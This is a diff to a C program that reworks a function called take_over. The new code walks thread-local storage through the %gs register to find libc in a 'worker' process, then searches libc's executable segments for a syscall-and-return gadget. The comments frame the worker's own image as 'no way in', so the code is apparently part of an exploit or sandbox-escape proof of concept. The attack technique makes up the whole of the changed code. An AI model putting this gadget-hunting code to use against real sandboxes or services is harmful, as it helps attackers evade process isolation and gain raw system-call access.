@@ -6,7 +6,7 @@
 #define _GNU_SOURCE
 #include <errno.h>
 #include <fcntl.h>
-#include <link.h>
+#include <elf.h>
 #include <signal.h>
 #include <stdint.h>
 #include <stdio.h>
@@ -41,26 +41,19 @@ static void say(const char *line) {
     usleep(200000);
 }
 
-/* Searches an ELF image, and returns its list of libraries if it has one. */
-static struct link_map *search(char *base) {
-    Elf64_Ehdr *elf = (void *)base;
-    Elf64_Phdr *parts = (void *)(base + elf->e_phoff);
-    struct link_map *libraries = NULL;
-    for (Elf64_Phdr *part = parts; part < parts + elf->e_phnum; part++) {
-        if (part->p_type == PT_LOAD && part->p_flags & PF_X)
-            gadget = memmem(base + part->p_vaddr, part->p_filesz, "\x0f\x05\xc3", 3) ?: gadget;
-        for (Elf64_Dyn *tag = (void *)(base + part->p_vaddr); part->p_type == PT_DYNAMIC && tag->d_tag; tag++)
-            if (tag->d_tag == DT_DEBUG && tag->d_un.d_ptr) libraries = ((struct r_debug *)tag->d_un.d_ptr)->r_map;
-    }
-    return libraries;
-}
-
+/* Finds the worker's libc, and an instruction in it that makes a system call. The worker's own image
+ * is no way in, since its linker may leave unmapped pages between its segments. */
 static void take_over(void) {
-    char *code;
-    asm("mov %%gs:0, %0" : "=r"(code));
-    for (code -= (long)code % PAGE; memcmp(code, ELFMAG, SELFMAG) || ((Elf64_Ehdr *)code)->e_type != ET_DYN;) code -= PAGE;
-    for (struct link_map *library = search(code); library; library = library->l_next)
-        if (strstr(library->l_name, "libc.so")) search((char *)library->l_addr);
+    char ****thread;
+    asm("mov %%gs:16, %0" : "=r"(thread));
+    /* The runner's table of thread-locals; the second module's; and their first, which points into libc. */
+    char *libc = *thread[1][2 * 2];
+    for (libc -= (long)libc % PAGE; memcmp(libc, ELFMAG, SELFMAG);) libc -= PAGE;
+    Elf64_Ehdr *elf = (void *)libc;
+    Elf64_Phdr *parts = (void *)(libc + elf->e_phoff);
+    for (Elf64_Phdr *part = parts; part < parts + elf->e_phnum; part++)
+        if (part->p_type == PT_LOAD && part->p_flags & PF_X)
+            gadget = memmem(libc + part->p_vaddr, part->p_filesz, "\x0f\x05\xc3", 3) ?: gadget;
     if (!gadget) exit(70);
 }
 
